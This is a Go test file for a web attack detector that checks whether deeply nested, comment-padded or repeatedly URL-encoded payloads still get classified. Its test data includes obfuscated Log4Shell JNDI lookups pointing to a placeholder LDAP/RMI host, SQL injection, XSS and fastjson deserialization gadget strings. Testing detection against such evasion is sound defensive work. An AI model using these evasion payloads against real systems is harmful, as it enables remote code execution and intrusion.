package webattack

import (
	"net/url"
	"slices"
	"strings"
	"testing"

	"fengsui/analyze/webattack/syntax"
	"fengsui/analyze/webattack/webtest"
)

// findClasses returns the classes of the certain findings for a value.
func findClasses(d *Detector, place, value string) (classes []syntax.Class) {
	for _, f := range newScanner(d).scanRequest(parse(webtest.Request(place, value))) {
		if !f.Doubtful {
			classes = append(classes, f.Class)
		}
	}
	return classes
}

func nest(depth int, opening, inner, closing string) string {
	return strings.Repeat(opening, depth) + inner + strings.Repeat(closing, depth)
}

func TestNestingAndPaddingHideNoAttack(t *testing.T) {
	const json, gadget = "body:application/json", `"com.sun.rowset.JdbcRowSetImpl"`
	for _, size := range []int{5, 31, 32, 33, 63, 64, 65, 300, 2000} {
		padding := strings.Repeat("a", size)
		for _, test := range []struct {
			want         syntax.Class
			place, value string
		}{
			{syntax.JNDI, "query", "${" + nest(size, "${lower:", "j", "}") + "ndi:ldap://x.example/a}"},
			{syntax.JNDI, "form", "${jn" + nest(size, "${::-", "d", "}") + "i:rmi://x.example/a}"},
			{syntax.JNDI, json, `{/*` + padding + `${jndi:ldap://x.example/a}*/"a":1}`},
			{syntax.SQL, "query", "1 and " + nest(size, "(", "sleep(5)", ")")},
			{syntax.SQL, "query", "a' or " + nest(size, "(", "1=1", ")") + " or 'a'='b"},
			{syntax.SQL, "query", "a' " + nest(size, "(", "sleep(5)", ")") + " '"},
			{syntax.XSS, "query", "<script>/*" + padding + "*/alert(1)</script>"},
			{syntax.XSS, "query", `x"` + strings.Repeat(" onabc=1", size) + ` onfocus="alert(1)`},
			{syntax.Deserialization, json, `{"@type"/*` + padding + `*/:` + gadget + `}`},
			{syntax.Deserialization, json, `{"@type"` + strings.Repeat("/**/ ", size) + `:` + gadget + `}`},
			{syntax.Deserialization, json, `{"@type"//` + padding + "\n\f:" + gadget + `}`},
			{syntax.Deserialization, json, `/*` + padding + `*/{"@type":` + gadget + `}`},
			{syntax.Deserialization, json, `[` + gadget + `,/*` + padding + `*/{"a":1}]`},
		} {
			if got := findClasses(New(nil), test.place, test.value); !slices.Contains(got, test.want) {
				t.Errorf("size %d, %.60q: got the classes %v, want %v", size, test.value, got, test.want)
			}
		}
	}
}

func TestLongOrdinaryValuesAreNoAttacks(t *testing.T) {
	for _, value := range []string{
		strings.Repeat("${name} ", 100),
		"so sad :" + strings.Repeat("(", 100),
		nest(100, "(", "a=1", " or b=2)"),
		`{"a"/*` + strings.Repeat("the user's name, ", 100) + `*/:"b"} // see https://example.org/a?b=c`,
		"the <script> element " + strings.Repeat("is part of a page ", 100),
	} {
		if got := findClasses(New(nil), "form", value); len(got) > 0 {
			t.Errorf("%.60q: got the classes %v, want none", value, got)
		}
	}
}

func TestARequestWithTooManyEncodingsIsCounted(t *testing.T) {
	value := "<img src=x onerror=alert(1)>"
	missed := 0
	for layers := range 2 * decodingDepthMax {
		d := New(nil)
		want := uint64(0)
		if len(findClasses(d, "query", value)) == 0 {
			want = 1
			missed++
		}
		if got := d.partlyScanned.Load(); got != want {
			t.Errorf("%d layers: got %d requests scanned in part, want %d", layers, got, want)
		}
		value = url.PathEscape(value)
	}
	if missed == 0 {
		t.Error("got a finding at every depth, want the limit reached")
	}
}
